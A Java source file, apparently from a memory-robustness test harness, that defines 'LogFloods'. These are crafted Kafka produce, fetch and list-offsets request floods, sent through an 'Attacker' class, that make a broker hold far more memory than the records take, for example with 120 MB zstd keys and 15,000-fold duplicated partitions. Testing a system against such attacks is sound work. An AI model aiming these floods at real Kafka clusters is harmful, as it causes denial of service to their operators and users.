package dev.ritsem.multijvm.memory;

import java.io.IOException;
import java.util.Arrays;
import java.util.Collections;
import java.util.List;
import java.util.Map;
import org.apache.kafka.common.compress.Compression;
import org.apache.kafka.common.message.ApiVersionsRequestData;
import org.apache.kafka.common.message.FetchRequestData;
import org.apache.kafka.common.message.ListOffsetsRequestData;
import org.apache.kafka.common.message.ListOffsetsRequestData.ListOffsetsPartition;
import org.apache.kafka.common.message.ListOffsetsRequestData.ListOffsetsTopic;
import org.apache.kafka.common.message.ProduceRequestData;
import org.apache.kafka.common.message.ProduceRequestData.PartitionProduceData;
import org.apache.kafka.common.message.ProduceRequestData.TopicProduceData;
import org.apache.kafka.common.record.internal.MemoryRecords;
import org.apache.kafka.common.record.internal.SimpleRecord;

/** Floods that make a log, or a reader of it, hold much more than the records take. */
final class LogFloods {
  static final String ROLLING = Attacker.PREFIX + "rolling";
  static final String COMPACTED = Attacker.PREFIX + "compacted";
  static final String EXPIRING = Attacker.PREFIX + "expiring";

  static final String INFLATING = Attacker.PREFIX + "inflating";

  private static final String RECOMPRESSING = Attacker.PREFIX + "recompressing";
  private static final String LARGE = Attacker.PREFIX + "large";

  /** The configs of the topics. */
  static final Map<String, Map<String, String>> TOPICS =
      Map.of(
          ROLLING,
          Map.of("segment.index.bytes", "4", "retention.ms", "-1"),
          COMPACTED,
          Map.of("cleanup.policy", "compact", "segment.ms", "1"),
          INFLATING,
          Map.of("compression.type", "uncompressed", "max.message.bytes", "2000000000"),
          RECOMPRESSING,
          Map.of("compression.type", "zstd", "compression.zstd.level", "22"),
          LARGE,
          Map.of("max.message.bytes", "2000000000"),
          EXPIRING,
          Map.of("ritsem.record.ttl.ms", "3600000"));

  private LogFloods() {}

  /** Built by the first flood that needs it. */
  private static final class LongKey {
    static final MemoryRecords BATCH =
        MemoryRecords.withRecords(
            Compression.zstd().build(), new SimpleRecord(1, new byte[120 << 20], new byte[0]));
  }

  static void roll(Attacker attacker) throws IOException {
    KafkaFloods.produce(attacker, ROLLING, Attacker.PARTITIONS, small());
  }

  static void compactLongKeys(Attacker attacker) throws IOException {
    KafkaFloods.produce(attacker, COMPACTED, 1, LongKey.BATCH);
    KafkaFloods.produce(attacker, COMPACTED, 1, small());
  }

  static void inflate(Attacker attacker) throws IOException {
    KafkaFloods.produce(attacker, INFLATING, 1, LongKey.BATCH);
  }

  /** The same partition many times, with a timestamp that is too late in each record. */
  static void rejectInTransaction(Attacker attacker) throws IOException {
    SimpleRecord[] records = new SimpleRecord[100];
    Arrays.fill(records, new SimpleRecord(Long.MAX_VALUE / 2, new byte[0]));
    PartitionProduceData batch =
        new PartitionProduceData()
            .setRecords(
                MemoryRecords.withTransactionalRecords(Compression.NONE, 1, (short) 0, 0, records));
    ProduceRequestData request = new ProduceRequestData().setAcks((short) 1);
    request
        .topicData()
        .add(
            new TopicProduceData()
                .setName(Attacker.TOPIC)
                .setPartitionData(Collections.nCopies(15_000, batch)));
    attacker.call(9, request);
  }

  static void recompress(Attacker attacker) throws IOException {
    ProduceRequestData request = new ProduceRequestData().setAcks((short) 1);
    request
        .topicData()
        .add(
            new TopicProduceData()
                .setName(RECOMPRESSING)
                .setPartitionData(
                    Collections.nCopies(5_000, new PartitionProduceData().setRecords(small()))));
    attacker.pipeline(1, 9, request);
    attacker.call(0, new ApiVersionsRequestData());
  }

  static void lookUpInLargeBatch(Attacker attacker) throws IOException {
    if (attacker.lastResponse() == null) {
      KafkaFloods.produce(
          attacker,
          LARGE,
          1,
          MemoryRecords.withRecords(Compression.NONE, new SimpleRecord(1, new byte[7 << 20])));
    }
    attacker.pipeline(
        10,
        1,
        new ListOffsetsRequestData()
            .setReplicaId(-1)
            .setTopics(
                List.of(
                    new ListOffsetsTopic()
                        .setName(LARGE)
                        .setPartitions(List.of(new ListOffsetsPartition().setTimestamp(0))))));
  }

  /** Each batch has an expired record, so the response is a copy. */
  static void fetchExpiring(Attacker attacker) throws IOException {
    KafkaFloods.produce(
        attacker,
        EXPIRING,
        1,
        MemoryRecords.withRecords(
            Compression.NONE,
            new SimpleRecord(1, new byte[0]),
            new SimpleRecord(System.currentTimeMillis(), new byte[1_000_000])));
    FetchRequestData all = KafkaFloods.fetch(1).setSessionEpoch(-1);
    all.topics().get(0).setTopic(EXPIRING).partitions().get(0).setPartitionMaxBytes(100 << 20);
    attacker.pipeline(1, 11, all);
  }

  private static MemoryRecords small() {
    return MemoryRecords.withRecords(
        Compression.NONE, new SimpleRecord(System.currentTimeMillis(), new byte[1], new byte[0]));
  }
}
